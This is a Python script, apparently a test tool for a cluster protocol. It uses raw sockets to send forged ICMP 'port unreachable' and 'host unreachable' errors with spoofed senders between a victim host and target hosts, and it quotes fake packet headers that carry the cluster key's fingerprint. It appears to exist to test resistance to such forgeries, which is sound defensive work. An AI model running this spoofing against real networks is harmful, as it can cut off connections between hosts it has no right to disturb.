"""Forger: sends ICMP errors "port unreachable" with forged senders, from a host without the key.

    forger.py PER_SECOND FINGERPRINT VICTIM TARGET...

Half of the errors tell each target that the victim's port is closed. The other half
tell the victim that the port of each target is closed. Each error quotes the refused
packet. There are four kinds of quotes: nothing, too few bytes, the header of an
unencrypted packet, and the header of an encrypted packet. The last kind has a random
salt and the fingerprint of the cluster's key, which is visible in each packet. Every
fifth error reports that the whole host is unreachable. Such an error proves nothing.
The kernel reports it at the next send to any address. At the end, this program prints
on stderr how many errors it has sent.
"""

import os
import signal
import socket
import struct
import sys
import time

PORT = 7781
# The codes of "destination unreachable" (RFC 792).
NO_HOST, NO_PORT = 1, 3


def checksum(data):
    total = sum(struct.unpack(f"!{len(data) // 2}H", data))
    while total >> 16:
        total = (total & 0xFFFF) + (total >> 16)
    return ~total & 0xFFFF


def ip_header(source, to, protocol, length):
    head = struct.pack("!BBHHHBBH4s4s", 0x45, 0, 20 + length, 0, 0, 64, protocol, 0,
                       socket.inet_aton(source), socket.inet_aton(to))
    return head[:10] + struct.pack("!H", checksum(head)) + head[12:]


def refusal(of, to, quoted, code):
    """The error that `to` would get from the host `of` after a packet to a closed port."""
    udp = struct.pack("!HHHH", PORT, PORT, 8 + 100, 0)
    inner = ip_header(to, of, socket.IPPROTO_UDP, 8 + 100) + udp + quoted
    body = inner + b"\0" * (len(inner) % 2)
    icmp = struct.pack("!BBHI", 3, code, 0, 0) + body
    icmp = icmp[:2] + struct.pack("!H", checksum(icmp)) + icmp[4:]
    return ip_header(of, to, socket.IPPROTO_ICMP, len(icmp)) + icmp


def quotes(fingerprint):
    """The different quotes that a host without the key can forge."""
    kinds = [
        lambda: b"",
        lambda: b"\x01" + fingerprint,
        lambda: b"\x01\0\0\0\0" + os.urandom(40),
        lambda: b"\x01" + fingerprint + os.urandom(16) + bytes([os.urandom(1)[0] & 0x7F]) + os.urandom(20),
    ]
    number = 0
    while True:
        yield kinds[number % len(kinds)]()
        number += 1


def main(per_second, fingerprint, victim, targets):
    raw = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW)
    signal.signal(signal.SIGTERM, signal.default_int_handler)
    pairs = [(victim, target) for target in targets] + [(target, victim) for target in targets]
    quote, sent, began = quotes(fingerprint), 0, time.monotonic()
    try:
        while True:
            while sent < (time.monotonic() - began) * per_second:
                of, to = pairs[sent % len(pairs)]
                code = NO_HOST if sent % 5 == 4 else NO_PORT
                raw.sendto(refusal(of, to, next(quote), code), (to, 0))
                sent += 1
            time.sleep(0.002)
    except KeyboardInterrupt:
        print(sent, file=sys.stderr, flush=True)


if __name__ == "__main__":
    main(int(sys.argv[1]), bytes.fromhex(sys.argv[2]), sys.argv[3], sys.argv[4:])
